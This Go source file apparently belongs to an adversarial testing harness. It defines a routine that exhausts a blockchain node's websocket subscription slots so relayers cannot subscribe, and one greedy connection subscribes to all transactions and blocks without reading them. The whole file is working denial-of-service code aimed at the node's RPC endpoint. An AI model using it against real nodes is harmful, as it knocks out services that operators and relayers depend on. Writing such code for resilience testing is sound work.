package stranger

import (
	"context"
	"net"
	"sync"
	"time"

	"github.com/gorilla/websocket"
)

// takeAllSubscriptions opens more websockets than the node takes subscribers, so that a relayer
// finds none left. On one it asks for every transaction and block, and reads none.
func takeAllSubscriptions(r *portRaid) {
	var all sync.WaitGroup
	defer all.Wait()
	for i := range r.share(120, 14) {
		queries := []string{"tm.event = 'Tx' AND transfer.amount CONTAINS 'never'"}
		greedy := i == 0 && r.volume.echoes
		if greedy {
			queries = []string{"tm.event = 'Tx'", "tm.event = 'NewBlock'"}
		}
		all.Go(func() { r.every(time.Second, func() { r.subscribe(queries, !greedy) }) })
	}
}

func (r *portRaid) subscribe(queries []string, keepsReading bool) {
	ctx, hangUp := context.WithTimeout(r.ctx, time.Minute)
	defer hangUp()
	dialer := websocket.Dialer{NetDialContext: func(ctx context.Context, _, address string) (net.Conn, error) { return r.dial(ctx, address, true) }}
	socket, response, err := dialer.DialContext(ctx, "ws://"+r.address+"/websocket", nil)
	if response != nil { // a refusal too
		r.delivered()
		_ = response.Body.Close()
	}
	if err != nil {
		return
	}
	context.AfterFunc(ctx, func() { _ = socket.Close() })
	for _, query := range queries {
		_ = socket.WriteMessage(websocket.TextMessage, []byte(call("subscribe", `"query":%q`, query)))
	}
	for keepsReading && err == nil { // which answers pings
		_, _, err = socket.ReadMessage()
	}
	if !keepsReading {
		<-ctx.Done()
	}
}
